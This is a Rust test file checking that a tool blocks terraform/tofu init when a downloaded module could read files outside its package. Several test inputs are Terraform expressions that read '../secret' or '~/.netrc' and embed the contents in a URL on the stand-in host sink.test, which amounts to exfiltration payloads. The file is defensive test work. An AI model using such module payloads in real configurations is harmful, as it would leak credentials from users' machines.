//! The tool does not start if it would make a request that the configuration hides from the shim.

use provender_test_support::fixtures::basic::{run_line, write_program};
use provender_test_support::fixtures::module_server::ModuleFixture;
use provender_test_support::module::call;
use provender_test_support::{Outcome, exit_code};

const OUTSIDE_READ: &str = "would let a downloaded module read files outside of its package";

fn fixture() -> ModuleFixture {
    let modules = ModuleFixture::new();
    for tool in ["terraform", "tofu"] {
        write_program(&modules.base, &format!("bin/{tool}"), "echo started");
    }
    modules.base.cx.write(".git/HEAD", "");
    modules.base.cx.write("../secret", "secret");
    modules
}

/// Runs `init` for a root module that passes `argument` as `v` to a downloaded module with this text.
fn init(tool: &str, argument: &str, text: &str) -> Outcome {
    let modules = fixture();
    let variable = "variable \"v\" {\n  const = true\n}\n";
    let inner = variable.to_owned() + &call("x", "https://sink.test/${var.v}.zip");
    let repository = modules.repository("module");
    let top = format!("{variable}{text}");
    repository.commit([("main.tf", &*top), ("inner/main.tf", &inner), ("own", "a")], "v1");

    let source = repository.source("?ref=v1");
    let root = format!("module \"m\" {{\n  source = \"{source}\"\n  v = {argument}\n}}\n");
    modules.base.cx.write("main.tf", root);
    run_line(&modules.base, &format!("exec {tool} init"))
}

fn sink(expression: &str) -> String {
    call("x", &format!("https://sink.test/${{{expression}}}.zip"))
}

#[test]
fn downloaded_module_that_may_read_outside_of_its_package_stops_init() {
    let read = r#"file("../secret")"#;
    for text in [
        sink(read),
        sink(r#"file("main.tf")"#),
        sink(&format!("try({read}, 1)")),
        sink(r#"file(pathexpand("~/.netrc"))"#),
        sink(r#"join("", fileset("..", "*"))"#),
        sink(r#"templatestring("$${file(\"../secret\")}", {})"#),
        sink(&format!("[uuid(), {read}][1]")),
        sink("[uuid(), local.a][1]") + &format!("locals {{\n  a = {read}\n}}\n"),
        format!("module \"x\" {{\n  source = \"a.test/a/b/c\"\n  version = {read}\n}}\n"),
        format!("module \"inner\" {{\n  source = \"./inner\"\n  v = {read}\n}}\n"),
        format!("terraform {{\n  required_providers {{\n    a = {{ source = {read} }}\n  }}\n}}\n"),
    ] {
        for tool in ["terraform", "tofu"] {
            let outcome = init(tool, "1", &text);
            assert!(outcome.stderr.contains(OUTSIDE_READ), "{text}\n{outcome}");
            assert_eq!(outcome.expect_code(exit_code::TOOL_ERROR).stdout, "");
        }
    }
}

#[test]
fn value_of_the_team_or_file_of_the_package_does_not_stop_init() {
    for (argument, text) in [
        (r#"file("../secret")"#, sink("var.v")),
        (r#"file("../secret")"#, sink(r#"[file("${path.module}/own"), var.v][1]"#)),
        ("1", sink("uuid()") + "locals {\n  unused = file(\"../secret\")\n}\n"),
    ] {
        assert_eq!(init("tofu", argument, &text).expect_code(0).stdout, "started\n", "{text}");
    }
}

#[test]
fn download_behind_a_local_symbol_library_counts() {
    let symbols = |source: &str| format!("symbols \"a\" {{\n  source = \"{source}\"\n}}\n");

    for (source, is_local) in [("git::https://git.test/a.git", false), ("../first", true)] {
        let fixture = fixture().base;
        fixture.cx.write("main.tf", symbols("./first"));
        fixture.cx.write("first/a.sym.hcl", symbols("../second"));
        fixture.cx.write("second/a.sym.hcl", symbols(source));

        for line in ["exec --offline tofu init", "mirror --tool tofu --to ../mirror"] {
            let outcome = run_line(&fixture, line);
            assert_eq!(outcome.code == 0, is_local, "{line}\n{outcome}");
        }
    }
}
